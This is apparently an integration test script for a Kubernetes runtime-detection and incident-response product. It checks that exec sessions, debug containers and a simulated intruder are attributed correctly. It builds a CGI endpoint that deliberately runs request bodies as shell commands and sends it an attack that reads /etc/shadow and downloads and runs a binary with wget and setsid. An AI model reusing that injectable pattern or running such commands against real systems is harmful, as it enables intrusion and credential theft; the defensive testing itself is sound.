# Checks that incidents name the right pod and person. Two users and an intruder run commands in two
# replicas of a web application. Sourced by test.sh.
#
# Each of them runs `echo ran-by WHO POD CONTAINER`, so the recorded command lines themselves say
# how they should have been attributed.

readonly checkout_image=localhost/checkout:1.4 checkout_probe='cat /www/index.html >/dev/null'

# Builds a web server whose CGI program runs the request body. The image uses this machine's shell
# and utilities, because the BusyBox shell runs many commands without an exec.
build_checkout_image() {
  local applet
  copy_programs image chmod echo id ls setsid
  ln -s usr/bin image/bin
  mkdir -p image/www/cgi-bin
  for applet in httpd wget; do
    cp "$(find "$root/.tools/system/$(dpkg --print-architecture)" -type f -path '*/bin/busybox')" \
      "image/bin/$applet"
  done
  touch image/etc/shadow
  echo open >image/www/index.html
  printf '#!/bin/sh\necho\nread -r body\nsh -c "$body"\n' | install /dev/stdin image/www/cgi-bin/order
  import_image image $checkout_image
  # Kubernetes reports a digest only for an image that has this second name, which a pull creates.
  ctr -n k8s.io images tag --force $checkout_image "${checkout_image%:*}@$(checkout_digest)"
}

checkout_digest() { ctr -n k8s.io images list "name==$checkout_image" | grep -o 'sha256:\w*'; }

deploy_checkout() { # deploy_checkout NAMESPACE REPLICAS
  kubectl create namespace "$1"
  kubectl -n "$1" create -f - <<END
apiVersion: apps/v1
kind: Deployment
metadata: {name: checkout}
spec:
  replicas: $2
  selector: {matchLabels: {app: checkout}}
  template:
    metadata: {labels: {app: checkout}}
    spec:
      terminationGracePeriodSeconds: 1
      containers:
        - name: web
          image: $checkout_image
          command: [httpd, -f, -h, /www]
          readinessProbe:
            {exec: {command: [sh, -c, "$checkout_probe"]}, periodSeconds: 3, timeoutSeconds: 30}
END
  kubectl -n "$1" rollout status deployment/checkout --timeout 3m
}

add_kubernetes_user() {
  kubeadm kubeconfig user --client-name "$1" --config "$(dirname "$KUBECONFIG")/kubeadm.yaml" >"$1.conf"
  kubectl -n store create rolebinding "$1" --clusterrole cluster-admin --user "$1"
}

as_user() { kubectl --kubeconfig "$1.conf" -n store "${@:2}"; }
pod_url() { echo "http://$(kubectl -n store get pod "$1" -o 'jsonpath={.status.podIP}')"; }
is_serving() { fetch --max-time 5 "$(pod_url "$1")" | grep -x open; }

# exploit POD SCRIPT
exploit() { fetch --max-time 60 "$(pod_url "$1")/cgi-bin/order" --data-binary "$2"$'\n'; }

# install_with_audit [OPTION...]: installs the chart with its audit Deployment
install_with_audit() {
  openssl rand -hex 16 >audit-token
  kubectl create namespace "$namespace"
  kubectl -n "$namespace" create secret generic audit --from-file token=audit-token
  helm install tiercel deploy/helm/tiercel -n "$namespace" --wait --set aggregator.replicas=1 \
    --set audit.enabled=true --set audit.secretName=audit "$@"
  wc -l <"$AUDIT_LOG" >shipped-lines
}

service_address() { kubectl -n "$namespace" get service "$1" -o 'jsonpath={.spec.clusterIP}'; }

# Posts the audit log's new lines, as a log shipper would.
ship_audit_log() {
  local lines url batch
  lines=$(wc -l <"$AUDIT_LOG")
  url=http://$(service_address tiercel-audit):9765/k8s-audit
  head -n "$lines" "$AUDIT_LOG" | tail -n "+$(($(<shipped-lines) + 1))" |
    split --line-bytes 1M - audit-batch-
  for batch in $(compgen -G 'audit-batch-*' | sort); do
    fetch --show-error --oauth2-bearer "$(<audit-token)" --json "@$batch" "$url" || return
    rm "$batch"
  done
  echo "$lines" >shipped-lines
}

# Prints a script that says who ran it where, and raises a warning.
marked_script() { echo "/bin/echo ran-by $*; cat /etc/shadow"; } # marked_script WHO POD CONTAINER

# exec_as USER POD
exec_as() { as_user "$1" exec "$2" -c web -- sh -c "$(marked_script "$1" "$2" web)"; }

# Saves the details of the open incidents in the `store` namespace to incidents.json.
load_incidents() {
  local id
  for id in $(ctl incidents list --status open --condition 'k8s.ns.name = store' --output json |
    jq --raw-output .id); do
    ctl incidents show "$id" --output json
  done | jq --slurp . >incidents.json
}

# incidents_satisfy FILTER [JQ_OPTION...]
incidents_satisfy() {
  jq --exit-status "$@" incidents.json || {
    echo "the incidents don't satisfy: $1" >&2
    return 1
  }
}

# incident_of WHO POD CONTAINER: prints the ID of the incident with that marked command
incident_of() {
  incidents_satisfy '.[] | select(any(.activity.commands[]; .command == $command)) | .incident.id' \
    --raw-output --arg command "echo ran-by $*"
}

# Compares all marked commands with the arguments, each of the form `WHO POD CONTAINER: KIND USER`.
# A command must also name the pod and container that its mark does.
attributions_are() {
  load_incidents
  jq --raw-output '.[] | .incident.origin as $origin | .activity.commands[]
    | select(.command | startswith("echo ran-by "))
    | "\(.container.pod) \(.container.name)" as $place
    | (select(.command | endswith($place) | not) | "\(.command) is placed in \($place)"),
      ("\(.command | ltrimstr("echo ran-by ")): \($origin.kind) \($origin.user)" | rtrimstr(" "))
  ' incidents.json | sort | diff <(printf '%s\n' "$@" | sort) -
}

has_recorded() { load_incidents && grep -F "\"command\": \"$1\"" incidents.json; }
is_in_queue() { ctl incidents queue --output json | grep -F "$1" | grep -F "$2"; }
pod_runs() { pgrep --ns "$(pod_pid "$1")" --nslist pid --full --exact "$2"; } # pod_runs POD COMMAND

pod_pid() {
  local id
  id=$(kubectl -n store get pod "$1" -o 'jsonpath={.status.containerStatuses[0].containerID}')
  ctr -n k8s.io tasks list | awk -v id="${id##*/}" '$1 == id { print $2 }'
}

test_attribution() {
  step 'tell exec sessions, a debug container and an attack through the application apart'
  exec_as alice "$healthy" &
  exec_as mallory "$healthy"
  wait $!
  as_user alice exec "$attacked" -- sh -c \
    "$(marked_script alice "$attacked" web); setsid sleep 3000 >/dev/null 2>&1 &"
  as_user mallory debug "$healthy" --image $checkout_image --container debugger --target web \
    --profile general -- sh -c "$(marked_script mallory "$healthy" debugger)"
  # The shell runs nothing suspicious.
  echo "/bin/echo ran-by mallory $attacked web; exit" | script --quiet --return /dev/null \
    --command "kubectl --kubeconfig mallory.conf -n store exec -it $attacked -- sh"
  exploit "$attacked" "$(marked_script intruder "$attacked" web); id; $checkout_probe; \
    wget -qO /tmp/kw http://$node/kw; chmod +x /tmp/kw; setsid /tmp/kw 3000 >/dev/null 2>&1 &"
  kubectl -n billing exec deployment/checkout -- cat /etc/shadow
  expect has_recorded 'kw 3000'
  expect attributions_are "intruder $attacked web: workload" "mallory $healthy debugger: exec" \
    {alice,mallory}" "{"$attacked","$healthy"}" web: exec"
}

test_incident_details() {
  step 'name the pod and image, and fold the runtime and the probes'
  local attack
  attack=$(incident_of intruder "$attacked" web)
  incidents_satisfy 'length == 6'
  incidents_satisfy 'all(.[].activity.commands[]; .container.namespace == "store")'
  incidents_satisfy '[.[].activity.containers[] | "\(.image)@\(.image_digest)"] | unique == [$image]' \
    --arg image "$checkout_image@$(checkout_digest)"
  incidents_satisfy 'all(.[].related[]; .relation != "same_indicator")'
  incidents_satisfy '[.[].activity.indicators[] | select(.kind == "hash" and (.routine | not)).source]
    == ["/tmp/kw"]'
  incidents_satisfy '.[] | select(.incident.id == $id) | [.activity.cleanup[] | [.path, .container.pod]]
    == [["/tmp/kw", $pod], ["/etc/shadow", $pod]]' --arg id "$attack" --arg pod "$attacked"

  # Only the intruder's imitation of the probe is shown.
  incidents_satisfy '[.[].activity.commands[] | select(.relation == "descendant" or .findings != [])
    | select(.command | test("^(runc|pause|cat /www)")) | [.command, .runs]] == [["cat /www/index.html", 1]]'
  ctl incidents show "$attack" | tee attack.txt
  grep "kw 3000 (PID .*$attacked" attack.txt
  ! grep -E "runc|pause|$healthy" attack.txt || exit 1
}

test_late_audit_events() {
  step 'name the users when the audit events arrive late'
  ship_audit_log
  expect attributions_are "intruder $attacked web: workload" \
    "alice "{"$attacked","$healthy"}" web: exec alice" \
    "mallory "{"$attacked web","$healthy web","$healthy debugger"}": exec mallory"
  is_in_queue 'Interactive shell in a pod' mallory
  expect is_in_chat 'exec session by mallory'
  expect is_in_chat 'exec session by alice'
}

test_pod_response() {
  step 'isolate the attacked pod from a browser, while the other keeps serving'
  local attack link
  attack=$(incident_of intruder "$attacked" web)
  link=$(ctl user reset-password admin --output json | jq --raw-output .link)
  is_serving "$attacked"
  LINK=$link on_node node "$root/dev/kubernetes/isolate-pod.mjs" \
    "https://$(service_address tiercel):2802" "$attack" "store/$attacked"
  ! is_serving "$attacked" || exit 1
  is_serving "$healthy"

  step "kill the intruder's processes, but not the server or a user's session"
  pod_runs "$attacked" '/tmp/kw 3000'
  # The session could be the intruder's too, so the kill is reported as incomplete.
  expect_failure 'may be part of it: sleep 3000' \
    ctl incidents respond "$attack" kill --target lineage --reason 'a test'
  ! pod_runs "$attacked" '/tmp/kw 3000' || exit 1
  pod_runs "$attacked" 'sleep 3000'

  step 'kill what a session left behind'
  ctl incidents respond "$(incident_of alice "$attacked" web)" kill --target login --reason 'a test'
  ! pod_runs "$attacked" 'sleep 3000' || exit 1
  pod_runs "$attacked" 'httpd -f -h /www'
}

test_expected_session() {
  step "mark one session as expected, and still report everyone else's activity"
  local ids
  ids=$(jq --raw-output '.[].incident.id' incidents.json)
  ctl incidents resolve $ids --classification true_positive

  # This session runs each line that is written to the pipe.
  mkfifo session
  as_user alice exec -i "$healthy" -c web -- sh <session &
  exec 3>session
  marked_script alice "$healthy" web >&3
  expect attributions_are "alice $healthy web: exec"
  ship_audit_log
  expect attributions_are "alice $healthy web: exec alice"
  ctl incidents resolve "$(incident_of alice "$healthy" web)" --classification benign --silence 30days
  marked_script alice "$healthy" web >&3
  exec 3>&-
  wait $!

  exec_as mallory "$healthy"
  exploit "$healthy" "$(marked_script intruder "$healthy" web)"
  ship_audit_log
  expect are_shadow_readers 'exec mallory,workload'
}

# Checks which origins have an open incident with an unsilenced read of /etc/shadow.
are_shadow_readers() {
  load_incidents
  incidents_satisfy '[.[].incident | select(any(.rules[]; .name | startswith("Sensitive file read")))
    | "\(.origin.kind) \(.origin.user)" | rtrimstr(" ")] | sort | join(",") == $origins' --arg origins "$1"
}

set_up_store() {
  step 'install the chart with audit logs, and deploy a web application'
  local actions='{isolate,kill}'
  install_with_audit --set clusterName=staging --set response.enabled=true \
    --set agent.config.response.mode=enforce \
    --set "agent.config.response.actions=$actions" --set "agent.config.response.manual=$actions" \
    --values <(echo "aggregator: {config: {route: {receiver: chat},
      receivers: [{name: chat, slack: {url: 'http://$node/slack'}}]}}")
  build_checkout_image
  deploy_checkout store 2
  deploy_checkout billing 1
  add_kubernetes_user alice
  add_kubernetes_user mallory
}

test_incidents() {
  local namespace=tiercel-incidents attacked healthy
  : >received.jsonl
  serve python3 "$root/dev/lab/server.py" received.jsonl /bin/sleep
  local chat_server=$!
  set_up_store
  read -r attacked healthy <<<"$(kubectl -n store get pods -o 'jsonpath={.items[*].metadata.name}')"

  test_attribution
  test_late_audit_events
  test_incident_details
  test_pod_response
  test_expected_session

  kill "$chat_server"
  kubectl delete namespace store billing --wait=false
  uninstall
}
